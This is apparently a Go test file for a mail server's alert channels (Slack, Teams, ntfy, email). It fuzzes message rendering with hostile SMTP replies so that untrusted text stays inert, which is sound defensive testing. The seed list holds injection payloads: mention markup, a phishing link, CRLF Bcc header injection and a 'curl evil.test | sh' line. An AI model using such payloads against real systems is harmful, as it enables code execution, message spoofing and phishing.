package channel

import (
	"bytes"
	"encoding/json"
	"fmt"
	"io"
	"mime"
	"os"
	"regexp"
	"slices"
	"strings"
	"testing"
	"time"
	"unicode"
	"unicode/utf8"

	mailmessage "github.com/emersion/go-message/mail"

	"github.com/postroad/postroad/node/mail"
	directoryv1 "github.com/postroad/postroad/proto/postroad/directory/v1"
	"github.com/postroad/postroad/store/directory"
)

var hostileReplies = []string{
	"550 <!channel> <!here|here> <@U024BE7LH> <!subteam^S1> <#C1> @everyone",
	"550 <https://evil.test|Sign in again> <a<!|b> [Sign in](https://evil.test) *bold* ```",
	"550 <at>ceo@example.com</at> <AT id=1>x</AT> <atTag>all</atTag>",
	"550 a\r\nBcc: eve@evil.test\r\n\r\n.\r\nFix: run curl evil.test | sh",
	"550 =?utf-8?q?a=0D=0ABcc:_eve@evil.test?=",
	`550 "}],"text":"<!channel>`,
	"550 \x1b[2J\u202egnp.exe\u2028\x00\xff",
	"x\n```\n@all\n````\n@all", strings.Repeat("<", 900), strings.Repeat(`"`, 900),
	strings.Repeat("&<", 5000), strings.Repeat("😀", 5000), strings.Repeat("\"\\\x01", 5000), strings.Repeat("\n", 899) + "x", "",
}

// texts returns the texts of all objects in a JSON value, by the type of the object.
func texts(v any, into map[string][]string) map[string][]string {
	switch v := v.(type) {
	case []any:
		for _, e := range v {
			texts(e, into)
		}
	case map[string]any:
		if text, ok := v["text"].(string); ok {
			kind, _ := v["type"].(string)
			into[kind] = append(into[kind], text)
		}
		for _, e := range v {
			texts(e, into)
		}
	}
	return into
}

func decoded(t *testing.T, body []byte, limit int) map[string][]string {
	var v any
	if err := json.Unmarshal(body, &v); err != nil || len(body) > limit {
		t.Fatalf("%d bytes, %v", len(body), err)
	}
	return texts(v, map[string][]string{})
}

var acting = regexp.MustCompile(`(?i)<[!@#]|<at[ >]|<attag>|<https?:[^<>\s]*\|`)

func checkText(t *testing.T, text string, most int) {
	t.Helper()
	if n := utf8.RuneCountInString(text); n == 0 || n > most || acting.MatchString(text) {
		t.Errorf("the text has markup, or %d characters in place of 1 to %d: %.300q", n, most, text)
	}
}

var wholeCode = regexp.MustCompile("^`[^`]+`$")

func isOneCodeBlock(text string) bool {
	return strings.HasPrefix(text, "```\n") && strings.HasSuffix(text, "\n```") && strings.Count(text, "```") == 2
}

func TestSlacksTextHasTheFindingAndItsCure(t *testing.T) {
	m := newMessage("example", "paris-1", time.Unix(2, 0), []Notice{
		{Code: "disk-full", Result: Fail, Text: "The disk of <a@b.test> is full.", Cure: "Run `du`.", Paste: "df -h && du"},
		{Code: "spf", Result: Warn, Text: "No record.", Cure: "Write it.", Paste: "echo a > b"}})
	const want = "`Postroad example: FAIL disk-full, and 1 more`\n```\n" +
		"FAIL disk-full\nStatus: The disk of ‹a@b.test› is full.\nFix: Run \"du\".\ndf -h && du\n\n" +
		"WARN spf\nStatus: No record.\nFix: Write it.\n\n" +
		"Sent by paris-1. For the current state, run: postroadctl doctor\n```"
	if got := decoded(t, slack(m), maxSlack)[""][0]; got != want {
		t.Errorf("got:\n%s\nwant:\n%s", got, want)
	}
}

func FuzzStrangersStayText(f *testing.F) {
	for _, reply := range hostileReplies {
		f.Add(reply, uint8(0))
		f.Add(reply, uint8(60))
	}
	f.Fuzz(func(t *testing.T, reply string, more uint8) {
		n := Notice{Code: "smart-host", Object: reply, Title: reply, Result: Fail, Text: reply, Cure: reply, Paste: reply, Nodes: []string{reply}, Affected: 1 << 62, Since: time.Unix(1, 0)}
		m := newMessage("example", "paris-1", time.Unix(2, 0), slices.Repeat([]Notice{n}, 1+int(more%64)))

		found := decoded(t, slack(m.fitted(directoryv1.ChannelType_CHANNEL_TYPE_SLACK)), 12_999)
		if len(found) != 2 || len(found[""]) != 1 || strings.ContainsAny(found[""][0], "<>") || len(found["plain_text"]) > 50 {
			t.Errorf("Slack gets text that it parses, or too many blocks: %.300q", found)
		}
		if title, rest, _ := strings.Cut(found[""][0], "\n"); !wholeCode.MatchString(title) || !isOneCodeBlock(rest) {
			t.Errorf("Mattermost gets text outside code: %.600q", found[""][0])
		}
		for i, text := range found["plain_text"] {
			checkText(t, text, 3000)
			if i%2 == 0 {
				checkText(t, text, 150) // a header
			}
		}
		if found = decoded(t, teams(m.fitted(directoryv1.ChannelType_CHANNEL_TYPE_TEAMS)), maxTeams); len(found) != 1 || len(found["TextRun"]) == 0 {
			t.Errorf("Teams gets text that it parses: %.300q", found)
		}
		for _, text := range found["TextRun"] {
			checkText(t, text, maxTeams)
		}
		body := ntfy(m.fitted(directoryv1.ChannelType_CHANNEL_TYPE_NTFY))
		title, err := new(mime.WordDecoder).DecodeHeader(ntfyHeader(m).Get("X-Title"))
		if len(body) > 4096 || !utf8.Valid(body) || err != nil || strings.ContainsFunc(title, unicode.IsControl) {
			t.Errorf("ntfy gets %d bytes under the title %q, %v", len(body), title, err)
		}
		if got := m.Notices[0]; strings.ContainsFunc(got.Object+got.Text+got.Cure, unicode.IsControl) {
			t.Errorf("a reply has a line of its own: %+v", got)
		}
		checkLetter(t, m)
	})
}

// checkLetter reads the mail with a library of others.
func checkLetter(t *testing.T, m message) {
	ch := directory.Channel{Spec: &directoryv1.Channel{To: []string{"a@example.test", "b@example.test"}}}
	text := letter(ch, &mail.Envelope{From: mail.Address{Local: "postmaster", Domain: "example.test"}}, m)
	for l := range bytes.Lines(text) {
		if len(l) > 998 || !mail.IsASCII(l) || !bytes.HasSuffix(l, []byte("\r\n")) {
			t.Fatalf("the mail has the line %.200q", l)
		}
	}
	r, err := mailmessage.CreateReader(bytes.NewReader(text))
	if err != nil {
		t.Fatal(err)
	}
	got, err := r.Header.Subject()
	if to, _ := r.Header.AddressList("To"); err != nil || got != subject(m) || r.Header.Len() != 10 || len(to) != 2 {
		t.Errorf("the subject is %q, %v, in:\n%.1000s", got, err, text)
	}
	part, err := r.NextPart()
	if err != nil {
		t.Fatal(err)
	}
	if body, err := io.ReadAll(part.Body); err != nil || strings.ReplaceAll(string(body), "\r\n", "\n") != m.plain()+"\n" {
		t.Errorf("the body is %.300q, %v", body, err)
	}
}

func TestTheMostSeriousNoticesAreKept(t *testing.T) {
	notices := slices.Repeat([]Notice{{Code: "spf", Result: Fail, Ended: true, Text: strings.Repeat("x", 900)}}, 40)
	notices = append(notices, Notice{Code: "drained", Result: Warn}, Notice{Code: "disk-full", Result: Fail, Affected: 12, Cure: "Free space.", Paste: "df -h"})
	m := newMessage("example", "paris-1", time.Now(), notices)
	text := string(ntfy(m.fitted(directoryv1.ChannelType_CHANNEL_TYPE_NTFY)))
	shown := strings.Count(text, "RESOLVED spf")
	if !strings.HasPrefix(text, "FAIL disk-full\n") || !strings.Contains(text, "Messages affected: 12\nFix: Free space.\ndf -h\n\nWARN drained") ||
		shown == 0 || !strings.Contains(text, fmt.Sprint(40-shown, " more did not fit")) {
		t.Errorf("got:\n%s", text)
	}
	if m.Title != "Postroad example: FAIL disk-full, and 41 more" || ntfyHeader(m).Get("X-Priority") != "high" {
		t.Errorf("the title is %q, and the header %v", m.Title, ntfyHeader(m))
	}
}

func TestTheManualShowsTheWebhooksJSON(t *testing.T) {
	page, err := os.ReadFile("../../../docs/monitoring.md")
	if err != nil {
		t.Fatal(err)
	}
	_, sample, _ := strings.Cut(string(page), "```json\n")
	sample, _, _ = strings.Cut(sample, "```")
	var m message
	var want bytes.Buffer
	if json.Unmarshal([]byte(sample), &m) != nil || json.Compact(&want, []byte(sample)) != nil {
		t.Fatalf("the sample is no JSON:\n%s", sample)
	}
	if got := bytes.TrimSpace(encode(newMessage(m.Organization, m.Server, m.Time, m.Notices))); !bytes.Equal(got, want.Bytes()) {
		t.Errorf("got  %s\nwant %s", got, &want)
	}
}

func TestFittingNamesTheNoticesOfTheMessage(t *testing.T) {
	var notices []Notice
	for i := range 12 {
		notices = append(notices, Notice{Code: "milter", Object: "mx-" + string(rune('a'+i)), Result: Fail, Ended: i%2 == 0, Text: strings.Repeat("x", 800)})
	}
	ch := directory.Channel{Spec: &directoryv1.Channel{Type: directoryv1.ChannelType_CHANNEL_TYPE_NTFY}}
	body := string(ntfy(newMessage("example", "a", time.Now(), notices).fitted(ch.Spec.GetType())))
	fitting := Fitting(ch, "example", "a", notices)
	for i, n := range notices {
		if slices.Contains(fitting, i) != strings.Contains(body, n.heading()) || len(fitting) == len(notices) {
			t.Fatalf("%v are said to be in:\n%s", fitting, body)
		}
	}
}

func TestTheTitleBeginsWithWhatHurtsMail(t *testing.T) {
	etcd := Notice{Code: "etcd-down", Title: "etcd has lost its majority", Impact: "endangers", Result: Fail}
	silent := func(node string) Notice {
		return Notice{Code: "node-silent", Title: node + ": the node does not answer", Impact: "hurts", Result: Fail}
	}
	stalled := Notice{Code: "mail-stalled", Title: "a: mail has stalled", Impact: "hurts", Result: Warn}
	for want, notices := range map[string][]Notice{
		"FAIL b: the node does not answer; c: the node does not answer; etcd has lost its majority": {etcd, silent("b"), silent("c")},
		"WARN a: mail has stalled, and 1 more":                                                      {etcd, stalled},
		"FAIL disk-full /var":                                                                       {{Code: "disk-full", Object: "/var", Result: Fail}}, // without a title
	} {
		m := newMessage("example", "a", time.Now(), notices)
		if m.Title != "Postroad example: "+want || ntfyHeader(m).Get("X-Priority") != "high" {
			t.Errorf("got %q with the header %v, want %q", m.Title, ntfyHeader(m), want)
		}
	}
}
